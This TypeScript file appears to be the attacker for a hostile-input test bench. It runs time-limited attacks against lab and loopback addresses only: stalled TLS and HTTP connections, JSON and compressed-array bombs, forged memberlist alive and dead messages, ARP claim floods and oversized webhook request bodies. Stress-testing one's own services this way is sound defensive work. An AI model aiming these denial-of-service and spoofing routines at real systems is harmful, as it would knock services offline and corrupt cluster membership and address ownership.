// The attacker of test/bench/hostile.ts: `node attacker.ts KIND ADDRESS PORT SECONDS NODE… SERVICE_ADDRESS`, or for a controller
// `… SECONDS [LARGEST_BODY_MIB]`. Each attack is limited in time and rate. It accepts only loopback and lab addresses.
import dgram from "node:dgram"
import net from "node:net"
import tls from "node:tls"
import { createPacketSocketApi } from "../../../io/packet-port.ts"
import { createPollLoop } from "../../../io/poll-loop.ts"
import { parseIp } from "../../../protocols/ip.ts"
import { encodeMessage } from "../../../protocols/memberlist/message.ts"
import { memberlistVersionBytes } from "../../../protocols/memberlist/numbers.ts"
import { buildUnsolicitedFrame } from "../../../protocols/ndp/advertisement.ts"
import { encodeCompound, encodeCompressed } from "../../../protocols/memberlist/wrapping.ts"
import { buildJsonBomb, buildPoolReview, flood, type HostileRequest } from "../../support/kubernetes/hostile-reviews.ts"

const [kind = "", address = "", portText = "", secondsText = "", ...more] = process.argv.slice(2)
const port = Number(portText)
const names = more.slice(0, -1)
const bodyMib = Number(more[0] ?? 16)
if (!/^(127\.|192\.0\.2\.)/.test(address)) throw new Error(`not an address of the lab: ${address}`)
const endMs = performance.now() + Math.min(60, Number(secondsText)) * 1000
const lasts = (): boolean => performance.now() < endMs
const pause = (ms: number) => new Promise<void>((resolve) => setTimeout(resolve, ms))

/** Keeps `count` connections open, and replaces each closed one after a short delay. */
async function connections(count: number, use: (socket: net.Socket) => void, open = plain): Promise<void> {
  const one = async () => {
    while (lasts()) {
      const socket = open()
      socket.on("error", () => undefined)
      const closed = new Promise<void>((resolve) => socket.once("close", () => resolve()))
      use(socket)
      await Promise.race([closed, pause(Math.max(1, endMs - performance.now()))])
      socket.destroy()
      await pause(100)
    }
  }
  await Promise.all(Array.from({ length: count }, one))
}
const plain = (): net.Socket => net.connect({ host: address, port })
const secure = (): net.Socket => tls.connect({ host: address, port, rejectUnauthorized: false })

async function datagrams(perSecond: number, packets: readonly Uint8Array[]): Promise<void> {
  const socket = dgram.createSocket("udp4")
  for (let i = 0; lasts(); i++) {
    const packet = packets[i % packets.length]
    if (packet) socket.send(packet, port, address)
    await pause(1000 / perSecond)
  }
  socket.close()
}

/** Sends 2,000 ARP claims for the address per second, each with a different MAC. */
async function forgedClaims(text: string): Promise<void> {
  const claimed = parseIp(text)
  const packets = createPacketSocketApi(createPollLoop())
  const links = packets.interfaces()
  const link = links.ok ? links.value.find(({ name }) => name === "eth0") : undefined
  if (claimed === undefined || link === undefined) throw new Error(`nothing to claim: ${text}`)
  const nothing = { frame() {}, error() {} }
  const opened = packets.open({ interfaceIndex: link.index, frames: "arp-claim" }, nothing)
  if (!opened.ok) throw new Error(opened.error.message)
  for (let i = 0; lasts(); await pause(10))
    for (const end = i + 20; i < end; i++)
      opened.value.send(buildUnsolicitedFrame(Uint8Array.of(2, 0, 0, 9, (i >> 8) & 255, i & 255), claimed))
}

/** Returns an encrypted stream frame of the given size without its last octet. */
function unfinishedFrame(bytes: number): Buffer {
  const frame = Buffer.alloc(5 + bytes - 1)
  frame[0] = 10
  frame.writeUInt32BE(bytes, 1)
  return frame
}
const frames = [unfinishedFrame(20 << 20), unfinishedFrame(128 << 10)]
/** Forged alive messages, 250 in a packet of 2 KiB. */
const manyMembers = (from: number): Uint8Array =>
  encodeCompressed(
    encodeCompound(
      Array.from({ length: 250 }, (_, i) => {
        const addr = Uint8Array.of(10, 0, (from + i) >> 8, (from + i) & 255)
        const node = `made-up-${from + i}`
        return encodeMessage({
          kind: "alive",
          node,
          incarnation: 1,
          addr,
          port,
          meta: undefined,
          vsn: memberlistVersionBytes,
        })
      }),
    ),
  )

async function reviews(count: number, request: HostileRequest): Promise<void> {
  const requests = Array.from({ length: count }, () => request)
  flood({ host: address, port, localAddress: "127.0.0.2" }, requests, new AbortController().signal)
  await pause(endMs - performance.now())
}

/** A TLS record with a ClientHello of 16 kB, without its last octet. */
const unfinishedHello = Buffer.concat([Buffer.from("160301400001003ffc0303", "hex"), Buffer.alloc(0x4000 - 7)])

/** Opens connections from 44 addresses, each of which sends `start` and no more. */
function stall(start: Buffer | string): Promise<void> {
  let opened = 0
  const open = () => net.connect({ host: address, port, localAddress: `127.0.1.${1 + (opened++ % 44)}` })
  return connections(4_400, (socket) => void socket.resume().write(start), open)
}

const attacks: Readonly<Record<string, () => Promise<void>>> = {
  frames: () => {
    let opened = 0
    return connections(128, (socket) => void socket.write(frames[opened++ % frames.length] ?? ""))
  },
  dead: () =>
    datagrams(
      20,
      names.map((node) => encodeMessage({ kind: "dead", node, from: "forger", incarnation: 0xffff_ffff })),
    ),
  array: () =>
    connections(16, (socket) => {
      // A compressed message whose octets are an array of 16 million numbers, a thousand at a time.
      socket.write(Buffer.from("0982a4416c676f00a3427566dd00ffffff", "hex"))
      const pieces = setInterval(() => socket.write(Buffer.alloc(1000, 1)), 10)
      socket.once("close", () => clearInterval(pieces))
    }),
  names: () =>
    datagrams(
      20,
      Array.from({ length: 40 }, (_, i) => manyMembers(i * 250)),
    ),
  claims: () => forgedClaims(more.at(-1) ?? ""),
  idle: () => connections(600, () => undefined),
  pools: () => reviews(8, buildPoolReview(1_000)),
  numbers: () => reviews(8, buildJsonBomb(2, "1")),
  objects: () => reviews(2, buildJsonBomb(bodyMib, "{}")),
  stalled: () => stall(unfinishedHello),
  headers: () => stall(`GET / HTTP/1.1\r\nHost: ${"a".repeat(16_000)}`),
  pipelined: () => {
    // The version is a lie, which Node's parser accepts.
    const request = `GET /?${"a&".repeat(8_000)} HTTP/2.0\r\nConnection: keep-alive\r\n\r\n`
    const requests = Buffer.from(request.repeat(60))
    return connections(50, (socket) => void socket.write(requests))
  },
  bodies: () =>
    connections(
      200,
      (socket) => {
        const bytes = bodyMib << 20
        socket.write(
          `POST /validate-metallb-io-v1beta1-ipaddresspool HTTP/1.1\r\nHost: a\r\nContent-Type: application/json\r\nContent-Length: ${bytes}\r\n\r\n`,
        )
        socket.write(Buffer.alloc(bytes - 1, 32))
      },
      secure,
    ),
}
const attack = attacks[kind]
if (attack === undefined) throw new Error(`no such attack: ${kind}`)
await attack()
process.exit(0)
